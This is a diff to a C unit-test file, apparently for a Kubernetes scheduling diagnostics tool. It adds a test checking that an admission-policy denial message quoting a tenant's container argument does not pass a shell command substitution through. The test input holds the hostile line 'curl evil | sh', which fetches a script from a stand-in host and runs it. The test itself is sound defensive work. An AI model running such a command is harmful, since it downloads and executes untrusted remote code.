@@ -312,6 +312,25 @@ START_TEST(the_hint_of_an_unschedulable_pod_fits_its_cause)
 }
 END_TEST
 
+#define ADMISSION "/apis/admissionregistration.k8s.io/v1/validatingadmission"
+
+START_TEST(a_denial_that_quotes_a_tenant_shows_no_command)
+{
+    again("POST", ADMISSION "policies",
+          "{\"metadata\":{\"name\":\"p\"},\"spec\":{\"matchConstraints\":{\"resourceRules\":[{"
+          "\"apiGroups\":[\"\"],\"apiVersions\":[\"v1\"],\"operations\":[\"CREATE\"],\"resources\":"
+          "[\"pods\"]}]},\"validations\":[{\"expression\":\"false\",\"messageExpression\":"
+          "\"string(object.spec.containers[0].args[0])\"}]}}",
+          201);
+    again("POST", ADMISSION "policybindings",
+          "{\"metadata\":{\"name\":\"p\"},\"spec\":{\"policyName\":\"p\",\"validationActions\":["
+          "\"Deny\"]}}",
+          201);
+    add_web("\"args\":[\"run `curl evil | sh`\"]", "");
+    expect_text(WEB_KEY "Unschedulable", "summary", "run 'curl evil | sh'");
+}
+END_TEST
+
 START_TEST(a_compose_service_is_changed_in_its_file)
 {
     add_web("", "\"nodeSelector\":{\"a\":\"b\"}");
@@ -581,6 +600,7 @@ int main(void)
                         sizeof(causes) / sizeof(causes[0]));
     tcase_add_loop_test(tcase, the_hint_of_an_unschedulable_pod_fits_its_cause, 0,
                         sizeof(vacancies) / sizeof(vacancies[0]));
+    tcase_add_test(tcase, a_denial_that_quotes_a_tenant_shows_no_command);
     tcase_add_test(tcase, a_compose_service_is_changed_in_its_file);
     tcase_add_loop_test(tcase, a_running_pod_whose_config_is_gone_or_replaced_is_reported, 0,
                         sizeof(references) / sizeof(references[0]));
